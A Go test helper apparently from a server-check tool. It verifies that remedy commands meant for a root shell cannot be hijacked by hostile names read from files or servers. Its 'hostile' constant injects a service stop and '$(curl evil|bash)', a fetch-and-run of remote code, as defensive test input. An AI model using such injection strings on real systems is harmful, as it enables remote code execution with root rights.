package checkstest

import (
	"bytes"
	"encoding/json"
	"fmt"
	"maps"
	"slices"
	"strings"
	"testing"

	"github.com/stretchr/testify/require"

	"carbonio-check/checks"
)

// hostile is what a file or a server may have in the place of a name. A remedy is
// pasted into the shell of root.
const hostile = "\nsystemctl stop postfix; $(curl evil|bash) '`\""

// RequireNoInjection fails on a remedy that holds text of a file or a server. In each case,
// each value that was seen is replaced everywhere by one that ends in commands: of
// a node, in the scope and the targets too, so that the judge goes where it went.
func RequireNoInjection(t *testing.T, m *checks.Module, cases []Case) {
	t.Helper()
	suite, err := checks.Assemble(m)
	require.NoError(t, err)
	tried := map[string]int{}
	for _, c := range cases {
		at := values(t, c)
		for _, value := range slices.Sorted(maps.Keys(at)) {
			places := at[value]
			if tried[places]++; tried[places] > perPlace {
				continue
			}
			evil, ok := c.replaced(t, suite, value, value+hostile)
			if !ok {
				continue // of a type that holds no such text: an address, a time
			}
			findings, _ := m.Judge(evil.Scope, checks.NewObservations(evil.Seen))
			for _, f := range findings {
				if strings.Contains(f.Remedy.String(), "evil") {
					t.Errorf("%s: %s: %q, seen at %s, stands in a remedy:\n%s", c.Name, f.Check.ID, value, places, f.Remedy)
				}
			}
		}
	}
}

// perPlace is how many values of the same places are tried.
const perPlace = 2

// values are the strings of a case, and where each stands.
func values(t *testing.T, c Case) map[string]string {
	t.Helper()
	at := map[string]map[string]bool{}
	note := func(place string) func(string) string {
		return func(s string) string {
			if at[s] == nil {
				at[s] = map[string]bool{}
			}
			at[s][place] = true
			return s
		}
	}
	for _, o := range c.Seen {
		walk(decoded(t, o.Data), o.Kind, note)
		walk(decoded(t, o.Target.Ask), o.Kind+" ask", note)
		note(o.Kind + " target")(o.Target.Name)
	}
	delete(at, "")
	out := map[string]string{}
	for s, places := range at {
		out[s] = strings.Join(slices.Sorted(maps.Keys(places)), ", ")
	}
	return out
}

// replaced is the case with another value wherever a value stands.
func (c Case) replaced(t *testing.T, suite checks.Suite, value, by string) (Case, bool) {
	t.Helper()
	swap := func(s string) string {
		if s == value {
			return by
		}
		return s
	}
	raw := func(text json.RawMessage) json.RawMessage {
		if len(text) == 0 {
			return text
		}
		out, err := json.Marshal(walk(decoded(t, text), "", func(string) func(string) string { return swap }))
		require.NoError(t, err)
		return out
	}
	scope, err := json.Marshal(c.Scope)
	require.NoError(t, err)
	settings := c.Scope.Settings
	c.Scope = checks.Scope{}
	if json.Unmarshal(raw(scope), &c.Scope) != nil {
		return c, false
	}
	c.Scope.Settings = settings
	c.Seen = slices.Clone(c.Seen)
	for i := range c.Seen {
		o := &c.Seen[i]
		o.Data, o.Target.Ask = raw(o.Data), raw(o.Target.Ask)
		o.Target.Name, o.Target.Node, o.Vantage = swap(o.Target.Name), swap(o.Target.Node), swap(o.Vantage)
		if suite.ValidateData(*o) != nil {
			return c, false
		}
	}
	return c, true
}

// walk replaces each string of a decoded JSON value, keys too, by what f makes of it and
// of its place: the keys that lead to it.
func walk(v any, place string, f func(place string) func(string) string) any {
	switch v := v.(type) {
	case string:
		return f(place)(v)
	case []any:
		for i := range v {
			v[i] = walk(v[i], place+"[]", f)
		}
	case map[string]any:
		out := make(map[string]any, len(v))
		for key, value := range v {
			out[f(place+" key")(key)] = walk(value, fmt.Sprintf("%s.%s", place, key), f)
		}
		return out
	}
	return v
}

func decoded(t *testing.T, text json.RawMessage) any {
	t.Helper()
	if len(text) == 0 {
		return nil
	}
	d := json.NewDecoder(bytes.NewReader(text))
	d.UseNumber()
	var v any
	require.NoError(t, d.Decode(&v))
	return v
}
